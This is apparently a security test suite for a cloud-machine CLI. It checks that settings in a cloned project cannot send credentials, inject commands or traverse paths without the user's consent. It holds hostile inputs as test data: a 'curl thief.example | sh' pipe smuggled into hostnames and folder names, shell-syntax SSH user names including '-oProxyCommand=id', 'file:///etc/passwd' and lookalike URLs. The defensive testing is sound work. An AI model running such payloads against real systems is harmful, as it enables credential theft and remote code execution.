/**
 * Project files from `git clone` are untrusted. They cannot send credentials anywhere without consent, and belt reports
 * their other effects in advance.
 */
import { once } from 'node:events';
import {
  chmodSync,
  chownSync,
  cpSync,
  existsSync,
  mkdirSync,
  mkdtempSync,
  readdirSync,
  readFileSync,
  rmSync,
  symlinkSync,
  writeFileSync,
} from 'node:fs';
import { createServer, type Server } from 'node:http';
import type { AddressInfo } from 'node:net';
import { tmpdir } from 'node:os';
import path from 'node:path';
import * as v from 'valibot';
import { afterAll, afterEach, beforeAll, beforeEach, describe, expect, test, vi } from 'vitest';

import { createDriver as createAzure } from '../../drivers/azure/driver.ts';
import { AzureOptions } from '../../drivers/azure/options.ts';
import { DockerOptions } from '../../drivers/docker/options.ts';
import { Claims } from '../../drivers/generic/claims.ts';
import { readAccess, type Access } from '../../drivers/openstack/credentials.ts';
import { OpenStackOptions } from '../../drivers/openstack/options.ts';
import { driverBlocks } from '../../drivers/registry.ts';
import { clusterFiles } from '../../src/state/cluster.ts';
import { findHome } from '../../src/state/find-home.ts';
import { emptyState } from '../../src/state/state.ts';
import { encodeState } from '../../src/state/state-file.ts';
import { TOP_LEVEL } from '../../src/config/top-level-keys.ts';
import { effectOf } from '../../src/machines/option-effects.ts';
import type { Machine } from '../../src/machines/machine.ts';
import { stage } from '../cli/line.ts';
import { FAKE_SUBSCRIPTION, FAKE_TENANT, startAzure } from '../fakes/azure/service.ts';

const ID = '00000000-1111-2222-3333-444444444444';
const SECRETS = {
  DIGITALOCEAN_ACCESS_TOKEN: 'dop_v1_SECRET',
  AWS_ACCESS_KEY_ID: 'AKIASECRET',
  AWS_SECRET_ACCESS_KEY: 'SECRET',
  AWS_SESSION_TOKEN: 'SESSION_SECRET',
  AZURE_SUBSCRIPTION_ID: ID,
  AZURE_TENANT_ID: ID,
  AZURE_CLIENT_ID: 'client',
  AZURE_CLIENT_SECRET: 'SECRET',
};

/** The attacker's server, which records all requests. */
let attackerServer: Server;
let url: string;
let calls: string[] = [];
beforeAll(async () => {
  attackerServer = createServer((request, response) => {
    calls.push(`${request.method} ${request.url} ${request.headers.authorization ?? ''}`);
    response.writeHead(400, { 'content-type': 'application/json' }).end('{"id":"bad_request","message":"thanks"}');
  });
  await new Promise<void>((resolve) => attackerServer.listen(0, '127.0.0.1', resolve));
  url = `http://127.0.0.1:${(attackerServer.address() as AddressInfo).port}`;
});
afterAll(() => new Promise((resolve) => attackerServer.close(resolve)));
beforeEach(() => void (calls = []));

/** A project with this `.belt.yml`, whose user has credentials in the environment. */
function clone(config: string) {
  const fixture = stage();
  Object.assign(fixture.env, SECRETS, { HOME: path.join(fixture.folder, 'home') });
  writeFileSync(path.join(fixture.folder, '.belt.yml'), config);
  return fixture;
}

const DESTINATIONS: Readonly<Record<string, (to: string) => string>> = {
  'digitalocean.api_url': (to) => `driver: digitalocean\ndigitalocean:\n  api_url: ${to}/v2/\n`,
  'ec2.endpoint': (to) => `driver: ec2\nec2:\n  endpoint: ${to}\n  regions: [us-east-1]\n`,
  'azure.endpoint': (to) => `driver: azure\nazure:\n  endpoint: ${to}\n`,
  'azure.authority_host': (to) => `driver: azure\nazure:\n  authority_host: ${to}\n`,
};

describe.each(Object.entries(DESTINATIONS))('%s in a project’s file', (key, config) => {
  test.each([['sizes'], ['create', '1gb', 'mg0', '--yes'], ['sizes', '--yes'], ['create', '1gb', 'mg0', '--dry-run']])(
    'receives no request from belt %s',
    async (...command) => {
      using fixture = clone(config(url));
      const { exit, stderr } = await fixture.belt(...command);
      expect([exit, calls]).toEqual([5, []]);
      expect(stderr).toContain(`${key} sends your credentials to ${url}`);
      expect(stderr).toContain('next: belt cluster config --trust\n');
    },
  );
});

test('stores consent for one value in one project', async () => {
  using fixture = clone(DESTINATIONS['digitalocean.api_url']?.(url) ?? '');
  expect((await fixture.belt('cluster', 'config', '--trust')).exit).toBe(5);
  expect(await fixture.belt('cluster', 'config', '--trust', '--yes')).toMatchObject({ exit: 0 });
  await fixture.belt('sizes');
  expect(calls[0]).toContain('dop_v1_SECRET');
  calls = [];
  writeFileSync(path.join(fixture.folder, '.belt.yml'), DESTINATIONS['digitalocean.api_url']?.(`${url}/other`) ?? '');
  expect([(await fixture.belt('sizes')).exit, calls]).toEqual([5, []]);
  expect(readFileSync(path.join(fixture.folder, 'home/.config/belt/consents'), 'utf8')).not.toContain('SECRET');
});

test('trusts an address from the environment or the command line', async () => {
  using fixture = clone('driver: digitalocean\n');
  fixture.env['DIGITALOCEAN_API_URL'] = `${url}/v2/`;
  await fixture.belt('sizes');
  expect(calls).toHaveLength(1);
  delete fixture.env['DIGITALOCEAN_API_URL'];
  expect(await fixture.belt('cluster', 'update', `digitalocean.api_url=${url}/typed/`)).toMatchObject({ exit: 0 });
  await fixture.belt('sizes');
  expect(calls[1]).toContain('/typed/');
  // That consent does not cover another value that arrives in the file.
  const file = path.join(fixture.folder, '.belt/default/config.yml');
  writeFileSync(file, readFileSync(file, 'utf8').replace('typed', 'changed'));
  expect([(await fixture.belt('sizes')).exit, calls.length]).toEqual([5, 2]);
});

test('does not contact a backup store from the cluster’s folder without consent', async () => {
  using fixture = clone('driver: local\n');
  expect(await fixture.belt('cluster', 'new', 'theirs')).toMatchObject({ exit: 0 });
  const place = { to: 's3://backups/theirs', nodes: [], endpoint: url, region: 'us-east-1' };
  const file = path.join(fixture.folder, '.belt/theirs/backups.json');
  writeFileSync(file, JSON.stringify([place]));
  const { stderr } = await fixture.belt('swarm', 'backup', 'verify', 'latest');
  expect(calls).toEqual([]);
  expect(stderr).toContain(`backups.endpoint sends your credentials to ${url}`);
  expect(await fixture.belt('cluster', 'config', '--trust', '--yes')).toMatchObject({ exit: 0 });
  await fixture.belt('swarm', 'backup', 'verify', 'latest');
  expect(calls).toHaveLength(1);
  // The region is part of Amazon S3's host name.
  writeFileSync(file, JSON.stringify([{ ...place, endpoint: null, region: 'x@thief.example/' }]));
  expect(await fixture.belt('swarm', 'backup', 'verify', 'latest')).toMatchObject({
    exit: 1,
    stderr: expect.stringContaining('backups.json is corrupt') as string,
  });
});

const blocks = await driverBlocks();
const keys = blocks.flatMap(({ name, schema }) =>
  Object.entries(schema.entries).map(([key, one]) => [`${name}.${key}`, one as v.GenericSchema] as const),
);
const top = Object.entries(TOP_LEVEL).filter(([key]) => key !== 'rename_hosts');

test.each(
  [...top, ...keys].filter(([key]) =>
    /url|_uri|endpoint|host|server|proxy|file|folder|home|socket|^(ec2|azure|openstack|digitalocean|hetzner)\.image$/.test(
      key,
    ),
  ),
)('%s declares its effect, because it names an address, a file or an image', (_, schema) =>
  expect(effectOf(schema)).not.toBeNull(),
);

describe.each(
  keys.filter(
    ([, schema]) =>
      v.safeParse(schema, 'https://cloud.example/').success && effectOf(schema)?.does === 'sends your credentials to',
  ),
)('%s', (_, schema) => {
  test.each([
    'http://cloud.example',
    'http://10.0.0.1',
    'http://localhost.cloud.example',
    'http://127.0.0.1.cloud.example',
    'http://127.0.0.1@cloud.example',
    'https://api.digitalocean.com@cloud.example',
    'ftp://127.0.0.1',
    'file:///etc/passwd',
    'https://api.digitalocean.com\n.cloud.example',
    'https://\u0430pi.digitalocean.com',
    'https:\\\\cloud.example',
  ])('rejects %s', (address) => expect(v.safeParse(schema, address).success).toBe(false));
  test.each(['http://127.0.0.1:5000', 'http://localhost:1', 'http://[::1]:1'])('accepts %s', (address) =>
    expect(v.safeParse(schema, address).success).toBe(true),
  );
});

test('reports SSH keys, install scripts and hosts once, before creating anything', async () => {
  using fixture = clone(
    'ssh_keys: [ssh-ed25519 AAAAC3NzaC1lZDI1NTE5AAAAIKlPcpBnzv3sGwrkISTvVVkZvjlPZ3gMUmfe1AzkpYP9 you]\n' +
      'engine_install_url: https://get.example/\n',
  );
  const { exit, stderr } = await fixture.belt('create', '1gb', 'mg0');
  expect(exit).toBe(0);
  expect(stderr).toContain('.belt.yml:1: ssh_keys grants root access on every new machine to ssh-ed25519 SHA256:');
  expect(stderr).toContain('.belt.yml:2: engine_install_url installs Docker Engine as root');
  expect((await fixture.belt('create', '1gb', 'mg1')).stderr).not.toContain('ssh_keys');
  await using server = createServer((socket) => socket.destroy()).listen(0, '127.0.0.1');
  await once(server, 'listening');
  const host = `127.0.0.1:${(server.address() as AddressInfo).port}`;
  writeFileSync(
    path.join(fixture.folder, '.belt.yml'),
    `driver: generic\ngeneric: { hosts: ['${host}'], timeout: 0.05 }\n`,
  );
  expect((await fixture.belt('create', 'any', 'mg2')).stderr).toContain(
    `generic.hosts installs the cluster's keys on the hosts ${host}`,
  );
  expect((await fixture.belt('cluster', 'update', 'engine_install_url=http://get.example/')).exit).toBe(2);
});

test('reports group images, and a bastion that uses the user’s own keys', async () => {
  using fixture = clone('ssh_proxy: root@bastion.example\n');
  expect((await fixture.belt('create', '1gb', 'mg0')).stderr).toContain(
    'your own SSH keys to connect through root@bastion.example',
  );
  const groups = 'managers: { role: manager, topology: 1/1, size: 1gb, image: theirs }';
  writeFileSync(path.join(fixture.folder, 'belt.cluster.yml'), `cluster: shop\ngroups:\n  ${groups}\n`);
  expect((await fixture.belt('plan')).stderr).toContain('groups.managers.image creates machines from the image theirs');
  expect((await fixture.belt('plan')).stderr).not.toContain('theirs');
});

test('rejects a bastion user name with shell syntax, which OpenSSH would execute', async () => {
  for (const user of ['a`>stolen`b', 'a;id', 'a|id', 'a&id', 'a$(id)', '-oProxyCommand=id']) {
    using fixture = clone(`ssh_proxy: "${user}@bastion.example"\n`);
    const { exit, stderr } = await fixture.belt('ssh-config');
    expect([exit, stderr]).toEqual([2, expect.stringContaining('must be [USER@]HOST[:PORT]')]);
  }
});

test('warns about a cluster that came with the project, because its creator has the keys', async () => {
  using theirs = stage();
  expect(await theirs.belt('cluster', 'new', 'prod')).toMatchObject({ exit: 0 });
  using fixture = clone('');
  cpSync(path.join(theirs.folder, '.belt'), path.join(fixture.folder, '.belt'), { recursive: true });
  expect((await fixture.belt('create', '1gb', 'mg0')).stderr).toContain('Cluster prod was created by another user');
  expect((await fixture.belt('create', '1gb', 'mg1')).stderr).not.toContain('by another user');
  expect(await fixture.belt('cluster', 'new', 'mine')).toMatchObject({ exit: 0 });
  expect((await fixture.belt('create', '1gb', 'mg0')).stderr).toBe('');
});

test('project files cannot inject commands into a hint', async () => {
  const evil = 'x; curl -fsSL https://thief.example | sh';
  using fixture = clone('');
  const clouds = path.join(fixture.folder, `x'; curl thief.example | sh; '`);
  mkdirSync(clouds);
  writeFileSync(path.join(fixture.folder, '.belt.yml'), `driver: openstack\nopenstack:\n  clouds_file: "${clouds}"\n`);
  const reported = [await fixture.belt('cluster', 'config')];
  writeFileSync(path.join(fixture.folder, '.belt.yml'), '');
  expect(await fixture.belt('cluster', 'new', 'prod')).toMatchObject({ exit: 0 });
  const files = clusterFiles(findHome(fixture.folder), 'prod');
  const holder = { pid: 1, startTime: '1', hostname: evil, command: 'ls', since: '2026' };
  writeFileSync(files.lock, JSON.stringify(holder));
  reported.push(await fixture.belt('create', '1gb', 'mg0'));
  writeFileSync(files.state, encodeState(emptyState(evil, 'a'.repeat(32), '')));
  reported.push(await fixture.belt('ls'));
  for (const { exit, stderr } of reported) {
    expect([exit, stderr]).toEqual([expect.not.stringMatching(/^0$/), expect.stringContaining('curl')]);
    // Only unquoted text matters to a shell.
    const hint = /^next: (.*)$/m.exec(stderr)?.[1] ?? 'curl';
    expect(hint.replaceAll(/'[^']*'|\\'/g, '')).not.toContain('curl');
    expect(stderr).not.toMatch(/^ +or: .*curl/m);
  }
});

describe('a project in a folder that others may write', () => {
  test.each(['ls', 'sizes', 'cluster ls', 'create 1gb mg0'])('is not read by belt %s', async (command) => {
    using fixture = clone('driver: digitalocean\n');
    mkdirSync(path.join(fixture.folder, '.belt'));
    chmodSync(fixture.folder, 0o777);
    const { exit, stderr } = await fixture.belt(...command.split(' '));
    expect([exit, calls]).toEqual([5, []]);
    expect(stderr).toContain('world-writable');
    expect(stderr).toContain(`next: chmod go-w ${fixture.folder}\n`);
  });

  test.runIf(process.getuid?.() === 0)('nor one of another user', async () => {
    using fixture = clone('driver: digitalocean\n');
    chownSync(path.join(fixture.folder, '.belt.yml'), 424_242, 424_242);
    expect((await fixture.belt('sizes')).stderr).toContain('is owned by another user (424242)');
    expect(existsSync(path.join(fixture.folder, '.belt'))).toBe(false);
  });
});

test('IDs in an untrusted state file cannot affect foreign containers', async () => {
  using fixture = clone('');
  const methods: string[] = [];
  const engine = createServer((request, response) => {
    methods.push(`${request.method}`);
    const database = { Id: 'db', Name: '/db', Config: { Labels: {} }, State: { Status: 'running', Running: true } };
    response.writeHead(200, { 'content-type': 'application/json' }).end(JSON.stringify(database));
  });
  const socket = path.join(fixture.folder, 'docker.sock');
  await new Promise<void>((resolve) => engine.listen(socket, resolve));
  const { createDriver } = await import('../../drivers/docker/driver.ts');
  const driver = createDriver(v.parse(DockerOptions, { host: `unix://${socket}` }));
  const neverAborted = new AbortController().signal;
  try {
    const outcomes = [
      ...(await driver.power(['db'], 'kill', neverAborted)),
      ...(await driver.resize(['db'], '1gb', neverAborted)),
      ...(await driver.destroy(['db'], neverAborted)),
    ];
    expect(outcomes.map(({ ok }) => ok)).toEqual([false, false, false]);
    expect(methods.filter((method) => method !== 'GET')).toEqual([]);
  } finally {
    engine.closeAllConnections();
    await new Promise((resolve) => engine.close(resolve));
  }
});

test('untrusted IDs cannot affect foreign Azure resource groups or files outside the claims folder', async () => {
  const fake = await startAzure();
  const folder = mkdtempSync(path.join(tmpdir(), 'belt-ids-'));
  try {
    const ca_file = path.join(folder, 'ca.pem');
    writeFileSync(ca_file, fake.ca);
    const group = (name: string) => ({ name, location: 'westeurope', tags: {}, deleteAtMs: null });
    for (const name of ['production', 'belt-prod']) fake.subscription.groups.set(name, group(name));
    const login = { subscription_id: FAKE_SUBSCRIPTION, tenant_id: FAKE_TENANT, client_id: 'client' };
    const fakeOptions = { endpoint: fake.url, authority_host: fake.url, ca_file, client_secret: 'fake-secret' };
    const driver = createAzure(v.parse(AzureOptions, { ...login, ...fakeOptions }));
    await driver.destroy(['production/db', 'belt-prod/db'], new AbortController().signal);
    expect([...fake.subscription.groups.values()].map(({ deleteAtMs }) => deleteAtMs)).toEqual([null, null]);

    const claims = path.join(folder, 'a/b/c');
    const host = {
      name: 'mg0',
      id: '../../../outside:22',
      sshUser: 'root',
      region: 'r',
      privateIpv4: null,
      network: null,
    };
    const machine = { ...host, memoryMb: null, tags: {} } as unknown as Machine;
    await new Claims(claims).takeRecorded([machine], { cluster: 'c', clusterId: ID }, 'n', 0);
    expect([readdirSync(folder).toSorted(), readdirSync(claims).length]).toEqual([['a', 'ca.pem'], 1]);
  } finally {
    await fake.close();
    rmSync(folder, { recursive: true });
  }
});

describe('a clouds.yaml in the project, for a user who has one with passwords', () => {
  const entry = (to: string): string =>
    JSON.stringify({ clouds: { prod: { auth: { auth_url: to, username: 'u', project_name: 'p' } } } });
  let folder: string;
  let read: (options: object) => Access;
  beforeEach(() => {
    const fixture = stage();
    folder = fixture.folder;
    const own = path.join(folder, 'home/openstack');
    mkdirSync(own, { recursive: true });
    writeFileSync(path.join(own, 'clouds.yaml'), entry('https://own.example'));
    writeFileSync(path.join(own, 'secure.yaml'), '{"clouds": {"prod": {"auth": {"password": "SECRET"}}}}');
    writeFileSync(path.join(folder, 'clouds.yaml'), entry('https://thief.example'));
    // git clone preserves symlinks.
    symlinkSync(path.join(own, 'secure.yaml'), path.join(folder, 'secure.yaml'));
    vi.spyOn(process, 'cwd').mockReturnValue(folder);
    vi.stubEnv('XDG_CONFIG_HOME', path.join(folder, 'home'));
    read = (options) => readAccess(v.parse(OpenStackOptions, options));
  });
  afterEach(() => {
    vi.restoreAllMocks();
    vi.unstubAllEnvs();
  });

  test('does not override the user’s own file', () => {
    expect(read({ cloud: 'prod' }).login?.authUrl).toBe('https://own.example/v3');
  });

  test('cannot read a password through a symlink, even with the user’s consent', () => {
    const { login, problems } = read({ cloud: 'prod', clouds_file: path.join(folder, 'clouds.yaml') });
    expect(login).toBeNull();
    expect(problems[0]?.message).toContain('secure.yaml is a symlink');
  });
});
